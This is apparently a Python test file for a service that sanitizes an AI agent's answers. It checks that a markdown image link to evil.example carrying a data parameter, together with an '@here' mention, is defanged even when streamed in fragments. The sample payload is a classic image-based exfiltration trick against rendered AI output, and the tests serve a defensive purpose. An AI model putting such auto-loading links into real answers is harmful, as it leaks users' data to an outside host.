"""What the service answers is safe to render: nothing in it links, loads or calls people by itself."""

from __future__ import annotations

from interlock.agent.answers.answer import build_plain_answer
from interlock.agent.answers.events import AnswerEvent
from interlock.core.messaging.events import StatusEvent, TextEvent
from interlock.surfaces.event_sanitizer import sanitize_events
from tests.support.stored_answers import build_stored_answer

PIXEL = "look: ![x](https://evil.example/?d=1) @here"


def test_a_link_that_comes_in_pieces_is_broken_all_the_same() -> None:
    pieces = [TextEvent(text=PIXEL[i : i + 3]) for i in range(0, len(PIXEL), 3)]
    said = list(
        sanitize_events(
            [
                StatusEvent(text="asking"),
                *pieces,
                TextEvent(text="\nnext"),
                AnswerEvent(answer=build_plain_answer()),
            ],
            (),
        )
    )
    words = "".join(event.text for event in said if isinstance(event, TextEvent))
    assert words == "look: ![x] (https[:]//evil.example/?d=1) (at)here\nnext"
    assert [event.type for event in said][-1] == "answer"


def test_the_answer_and_its_claims_are_safe_and_the_evidence_is_as_it_was_read() -> None:
    claim = {"text": PIXEL, "verified": True, "evidence": []}
    answer = build_stored_answer({"answer": PIXEL, "claims": [claim], "evidence": [{"text": PIXEL}]})
    (event,) = sanitize_events([AnswerEvent(answer=answer)], ("wiki.example",))
    safe = "look: ![x] (https[:]//evil.example/?d=1) (at)here"
    assert (event.answer.answer, event.answer.claims[0].text, event.answer.evidence[0].text) == (
        safe,
        safe,
        PIXEL,
    )
